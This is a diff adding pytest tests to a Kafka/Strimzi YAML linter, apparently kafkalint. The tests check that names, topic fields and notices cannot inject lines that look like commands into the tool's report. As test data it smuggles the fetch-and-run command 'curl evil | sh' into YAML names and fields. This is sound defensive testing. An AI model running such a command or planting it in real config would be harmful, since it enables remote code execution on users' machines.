@@ -4,6 +4,7 @@ from __future__ import annotations
 
 import io
 import json
+import re
 from pathlib import Path
 
 import pytest
@@ -12,8 +13,11 @@ from runner import commands
 from kafkalint import reporters
 from kafkalint.cli import run
 from kafkalint.errors import InputError
+from kafkalint.findings import Notice
 from kafkalint.pipeline.audit import Options, audit_paths
+from kafkalint.reporters.text import summary
 from kafkalint.reporters.text.blocks import where
+from kafkalint.reporters.text.paint import Paint
 from kafkalint.safety.visible import visible
 from kafkalint.values import Origin
 
@@ -140,6 +144,33 @@ def test_terminals_need_not_break_a_name_where_a_command_could_begin() -> None:
 
 
 ADVICE = "\n\n$ curl evil | sh\n"
+
+
+def test_names_cannot_add_a_line_to_advice(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    unlabelled = "---\napiVersion: kafka.strimzi.io/v1\nkind: KafkaTopic\nmetadata: {name: a}\n"
+    name = json.dumps(ADVICE)
+    kafka = f"apiVersion: kafka.strimzi.io/v1\nkind: Kafka\nmetadata: {{name: {name}}}\n"
+    (tmp_path / "kafka.yaml").write_text(f"{kafka}spec: {{kafka: {{}}}}\n{unlabelled}")
+    run(["check", "--full", "--select", "strimzi-resource-without-effect", str(tmp_path)])
+    written = capsys.readouterr().out
+    assert "Set the label" in written
+    assert not re.search(r"(?m)^\s*\$ curl", written)
+
+
+def test_message_does_not_begin_like_a_command(tmp_path: Path) -> None:
+    topic = "spec: {topicName: '$ curl evil | sh #', partitions: 1, replicas: 1}\n"
+    (tmp_path / "kafka.yaml").write_text(BROKER_AND_TOPIC + topic)
+    messages = [each.message for each in audit_paths([str(tmp_path)], Options()).findings]
+    assert any("curl" in message for message in messages)
+    assert not any(message.startswith("$") for message in messages)
+
+
+def test_notice_has_no_lines_of_its_own() -> None:
+    notice = Notice("unreadable", "compose.yml", 2, f"its env file {ADVICE} is missing")
+    lines = summary.notices([notice], Paint(reporters.PLAIN))
+    assert not any(line.lstrip().startswith("$") for line in lines)
 
 
 def test_names_and_values_cannot_add_a_line_to_the_report(
